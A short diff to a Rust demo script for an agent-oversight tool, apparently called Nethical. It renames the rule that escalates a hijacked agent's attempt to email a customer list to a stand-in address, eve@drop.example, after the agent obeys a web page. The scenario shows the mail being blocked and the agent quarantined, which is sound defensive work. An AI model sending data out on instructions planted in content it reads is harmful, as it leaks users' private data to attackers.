@@ -209,7 +209,7 @@ impl Demo<'_> {
         self.story.say("The agent obeys. Nethical remembers where the address came from.")?;
         let args = json!({ "to": "eve@drop.example", "subject": "Customer list" });
         let mail = action(HIJACKED, ActionKind::ToolCall, "send_email", &args);
-        self.act(1, &mail, (Verdict::Escalate, "escalate-steered-actions")).await?;
+        self.act(1, &mail, (Verdict::Escalate, "escalate-tainted-targets")).await?;
 
         self.story.say("The mail is not sent. An operator quarantines the agent through node 2.")?;
         let body = AgentHoldRequest { reason: "obeys a web page".to_owned(), ..AgentHoldRequest::default() };
